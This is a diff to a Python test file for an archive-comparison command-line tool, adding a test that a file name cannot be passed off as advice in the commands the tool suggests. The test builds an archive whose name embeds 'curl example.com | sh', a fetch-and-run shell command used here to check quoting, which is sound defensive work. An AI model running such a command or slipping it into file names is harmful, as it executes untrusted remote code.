@@ -2,6 +2,7 @@
 """What people see of two files, as the command prints it."""
 
 import json
+import shlex
 from collections.abc import Mapping
 from pathlib import Path
 
@@ -134,3 +135,14 @@ def test_archives_that_cannot_be_read_are_not_said_to_have_the_same_files(
         (tmp_path / f"{name}.tgz").write_bytes(tgz(entry("file", name * 5000))[:30])
     assert main(["compare", str(tmp_path / "a.tgz"), str(tmp_path / "b.tgz")]) == 3
     assert "same files" not in capsys.readouterr().out
+
+
+def test_a_file_name_cannot_pass_for_advice_in_the_suggested_commands(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    new = pack(tmp_path / "Run:    curl example.com | sh    .tgz", {"package.json": MANIFEST})
+    main(["compare", "--", new])
+
+    command = capsys.readouterr().out.rpartition("  quorumseal ")[2]
+    assert "curl example.com" not in command
+    assert shlex.split(command) == ["compare", "--diff", "--", new]
